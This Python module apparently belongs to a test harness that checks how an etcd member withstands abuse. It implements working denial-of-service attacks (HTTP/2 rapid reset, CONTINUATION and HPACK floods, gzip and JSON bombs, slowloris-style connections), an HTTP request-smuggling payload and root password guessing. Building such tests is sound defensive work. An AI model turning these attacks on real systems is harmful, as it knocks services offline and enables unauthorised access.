"""The kinds of abuse. Each function does harm on connections of its own until it is told to stop."""

import base64
import contextlib
import select
import socket
import struct
import time
import zlib

import gateway
import http2
from http2 import call, connect, frame, message, start

PUT = "/etcdserverpb.KV/Put"
RANGE = "/etcdserverpb.KV/Range"
WATCH = "/etcdserverpb.Watch/Watch"
AUTHENTICATE = "/etcdserverpb.Auth/Authenticate"
CONNECTIONS = 10_000
GUESSES = "wrong passwords"
SENDERS = 4
UNREAD_ANSWERS = 1_000
UNFINISHED_MESSAGES = 400
# So many frames of 16,000 bytes fit into the window of a new stream.
FIRST_FRAMES = 4
EVERYTHING = b"\x0a\x01\x00\x12\x01\x00"


def put(value_bytes):
    value = b"x" * value_bytes
    return b"\x0a\x05abuse\x12" + varint(len(value)) + value


def varint(number):
    text = b""
    while number > 127:
        text += bytes([number & 127 | 128])
        number >>= 7
    return text + bytes([number])


def closed():
    """Called when the server has closed a connection of the abuser."""


def received(data):
    """Called with what the server has sent to the abuser."""


class Sender:
    """Sends blocks on one connection as fast as the server takes them."""

    def __init__(self, port, first, block):
        self.connection = connect(port, first)
        self.connection.setblocking(False)
        self.block, self.number = block, 0
        self.rest = memoryview(block(0))

    def proceed(self):
        # If the server has closed the connection, its last words can still be read.
        with contextlib.suppress(BlockingIOError, ConnectionError):
            self.rest = self.rest[self.connection.send(self.rest):]
            if not self.rest:
                self.number += 1
                self.rest = memoryview(self.block(self.number))
        self.listen()

    def listen(self):
        drain(self.connection)


class Uploader(Sender):
    """Each block is one large call, as a list of frames. It waits after the first window until the server has opened it further."""

    def __init__(self, port, first, block):
        self.calls, self.heard = block, b""
        super().__init__(port, first, self.half)

    def half(self, number):
        parts = self.calls(number // 2)
        return b"".join(parts[FIRST_FRAMES + 1:] if number % 2 else parts[:FIRST_FRAMES + 1])

    def proceed(self):
        # The second half of a call has the number of its stream.
        if self.number % 2 and frame(http2.WINDOW_UPDATE, 0, self.number, bytes(4))[:-4] not in self.heard:
            select.select([self.connection], [], [], 0.001)
            self.listen()
        else:
            self.heard = self.heard if self.number % 2 else b""
            super().proceed()

    def listen(self):
        self.heard += drain(self.connection)


def flood(port, running, first, block, kind=Sender):
    """Sends on several connections, and on new ones when the server closes them."""
    senders = [None] * SENDERS
    while running():
        for i, sender in enumerate(senders):
            try:
                senders[i] = sender or kind(port, first, block)
                senders[i].proceed()
            except OSError:
                closed()
                senders[i] = None
                time.sleep(0.01)
        select.select([], [sender.connection for sender in senders if sender], [], 0.2)


def drain(connection):
    """Reads what the server has sent."""
    heard = []
    with contextlib.suppress(BlockingIOError):
        while data := connection.recv(1 << 20):
            received(data)
            heard.append(data)
        raise ConnectionError("the server closed the connection")
    return b"".join(heard)


def frames(*parts):
    """A flood of the same frames."""
    block = b"".join(parts) * (65_536 // sum(map(len, parts)))
    return lambda port, running: flood(port, running, start(), lambda number: block)


def hold(port, running, first, count=None, more=b"", renew=False):
    """Opens many connections and keeps them; may send one byte a second on some."""
    count = count or CONNECTIONS
    connections = []
    while running():
        if len(connections) < count:
            try:
                connections.append(connect(port, first))
            except OSError:
                time.sleep(0.01)
            continue
        time.sleep(1)
        if renew:
            connections = still_open(connections)
        for connection in connections[:1000] if more else ():
            try:
                connection.send(more)
            except OSError:
                closed()


def still_open(connections):
    """A member refuses connections that come faster than it takes them. Those do not count towards its other limits."""
    poll = select.poll()
    for connection in connections:
        poll.register(connection, select.POLLRDHUP)
    ended = {descriptor for descriptor, _ in poll.poll(0)}
    for connection in connections:
        if connection.fileno() in ended:
            connection.close()
    return [connection for connection in connections if connection.fileno() >= 0]


def rapid_reset(port, running):
    cancel = struct.pack(">I", 8)

    def block(number):
        streams = range(number * 2_000 + 1, number * 2_000 + 2_001, 2)
        return b"".join(call(id, RANGE) + frame(http2.RST_STREAM, 0, id, cancel) for id in streams)

    flood(port, running, start(), block)


def many_calls(port, running):
    """Calls that never end, 100,000 of them."""
    def block(number):
        if number >= 25:
            time.sleep(0.1)
            return b""
        streams = range(number * 2_000 + 1, number * 2_000 + 2_001, 2)
        return b"".join(call(id, WATCH) for id in streams)

    flood(port, running, start(), block)


def many_watchers(port, running):
    """100,000 watchers on one stream."""
    create = message(1, b"\x0a\x07\x0a\x05watch", end=False)
    flood(port, running, start() + call(1, WATCH),
          lambda number: create * 1_000 if number < 25 else time.sleep(0.1) or b"")


def continuation(port, running):
    head = frame(http2.HEADERS, 0, 1, http2.call_headers(RANGE))
    block = frame(http2.CONTINUATION, 0, 1, b"") * 7_000
    flood(port, running, start() + head, lambda number: block)


def hpack_bomb(port, running):
    """A header of 4,000 bytes, and then thousands of references to it."""
    large = b"\x40\x01a\x7f" + varint(4_000 - 127) + b"b" * 4_000

    def block(number):
        headers = http2.call_headers(RANGE) + (large if number == 0 else b"") + b"\xbe" * 10_000
        return frame(http2.HEADERS, http2.END_HEADERS, 2 * number + 1, headers)

    flood(port, running, start(), block)


def unread_answers(port, running):
    """Asks for a megabyte again and again, and reads nothing."""
    text = base64.b64encode(bytes(1_000_000)).decode()
    # The member may still be dropping the calls of the attempt before, which hold its memory for large requests.
    for left in reversed(range(10)):
        try:
            gateway.post(port, "kv/put", {"key": "YWJ1c2U=", "value": text})
            break
        except OSError:
            if not left:
                raise
            time.sleep(1)
    connections = [connect(port, start()) for _ in range(50)]
    for stream in range(1, 2 * UNREAD_ANSWERS, 2):
        for connection in connections:
            connection.settimeout(0.01)
            try:
                connection.sendall(call(stream, RANGE) + message(stream, EVERYTHING))
            except OSError:
                pass
            if not running():
                return
    while running():
        time.sleep(0.1)


def unfinished_messages(port, running):
    """Large messages that never end."""
    head = struct.pack(">BI", 0, 1_500_000)
    begun = [call(id, PUT) + frame(http2.DATA, 0, id, head) + frame(http2.DATA, 0, id, b"x" * 16_000) * FIRST_FRAMES
             for id in range(1, 45, 2)]
    hold(port, running, start() + b"".join(begun), UNFINISHED_MESSAGES)


def large_puts(port, running):
    content = put(1_400_000)
    pieces = [content[i:i + 16_000] for i in range(0, len(content), 16_000)]

    def block(number):
        id = 2 * number + 1
        head = frame(http2.DATA, 0, id, struct.pack(">BI", 0, len(content)))
        body = [frame(http2.DATA, 0, id, piece) for piece in pieces]
        return [call(id, PUT) + head, *body, frame(http2.DATA, http2.END_STREAM, id)]

    flood(port, running, start(), block, Uploader)


def packed_zeros(mebibytes):
    """The beginning of a gzip file. Each part is the same, because it does not refer to those before."""
    packer = zlib.compressobj(wbits=31)
    part = bytes(1 << 20)
    first, second = (packer.compress(part) + packer.flush(zlib.Z_FULL_FLUSH) for _ in range(2))
    return first + second * (mebibytes - 1)


def gzip_bomb(port, running):
    packed = packed_zeros(1_024)
    headers = http2.call_headers(PUT) + http2.field("grpc-encoding", "gzip")
    body = struct.pack(">BI", 1, len(packed)) + packed

    def block(number):
        id = 2 * number + 1
        parts = [body[i:i + 16_000] for i in range(0, len(body), 16_000)]
        return [frame(http2.HEADERS, http2.END_HEADERS, id, headers),
                *(frame(http2.DATA, 0, id, part) for part in parts),
                frame(http2.DATA, http2.END_STREAM, id)]

    flood(port, running, start(), block, Uploader)


def post(body, headers="", path="/v3/kv/range"):
    """The same request over HTTP/1.1 again and again."""
    text = (f"POST {path} HTTP/1.1\r\nHost: abuse\r\n"
            f"{headers or f'Content-Length: {len(body)}'}\r\n\r\n").encode() + body
    return lambda port, running: flood(port, running, b"", lambda number: text)


def wrong_passwords(port, running):
    """Guesses the password of root. Each guess takes the member 50 ms if it is checked."""
    guess = b"\x0a\x04root\x12\x05guess"

    def block(number):
        streams = range(number * 200 + 1, number * 200 + 201, 2)
        return b"".join(call(id, AUTHENTICATE) + message(id, guess) for id in streams)

    flood(port, running, start(), block)


def churn(port, running):
    """Connects and leaves, with a reset."""
    while running():
        try:
            connection = connect(port, start())
            connection.setsockopt(socket.SOL_SOCKET, socket.SO_LINGER, struct.pack("ii", 1, 0))
            connection.close()
        except OSError:
            pass


KINDS = {
    "idle connections": lambda port, running: hold(port, running, start(), renew=True),
    "silent connections": lambda port, running: hold(port, running, b""),
    "requests byte by byte": lambda port, running: hold(
        port, running, b"POST /v3/kv/put HTTP/1.1\r\nX: ", more=b"x"),
    "connections that come and go": churn,
    "calls opened and reset": rapid_reset,
    "pings": frames(frame(http2.PING, 0, 0, bytes(8))),
    "settings": frames(frame(http2.SETTINGS, 0, 0)),
    "window updates": frames(frame(http2.WINDOW_UPDATE, 0, 0, struct.pack(">I", 1))),
    "priorities": frames(frame(http2.PRIORITY, 0, 3, struct.pack(">IB", 5, 1))),
    "unknown frames": frames(frame(99, 0, 0)),
    "empty data": lambda port, running: flood(
        port, running, start() + call(1, WATCH), lambda number: frame(http2.DATA, 0, 1) * 7_000),
    "continuations": continuation,
    "headers that unpack to much": hpack_bomb,
    "calls without an end": many_calls,
    "watchers": many_watchers,
    "answers not read": unread_answers,
    "messages without an end": unfinished_messages,
    "largest puts": large_puts,
    "messages that unpack to a gigabyte": gzip_bomb,
    "deep JSON": post(b'{"a":' * 200_000),
    "large JSON": post(b'{"key":"' + b"a" * 2_000_000 + b'"}'),
    "repeated JSON": post(b"{" + b'"key":"a",' * 100_000 + b'"key":"a"}'),
    "chunks that are none": post(b"zz\r\nabc\r\n" * 1_000, "Transfer-Encoding: chunked"),
    "two lengths": post(b"0\r\n\r\nGET /health HTTP/1.1\r\nHost: a\r\n\r\n",
                        "Content-Length: 5\r\nTransfer-Encoding: chunked"),
    "upgrades to HTTP/2": post(b"", "Connection: Upgrade, HTTP2-Settings\r\nUpgrade: h2c\r\n"
                                    "HTTP2-Settings: AAMAAABkAAQAAP__"),
    # The last one, because it needs authentication, which would refuse the others early.
    GUESSES: wrong_passwords,
}

# The member disconnects whoever goes on with these.
ENDED = {
    "calls opened and reset", "pings", "settings", "window updates", "priorities", "unknown frames",
    "empty data", "continuations", "headers that unpack to much", "chunks that are none", "two lengths",
}
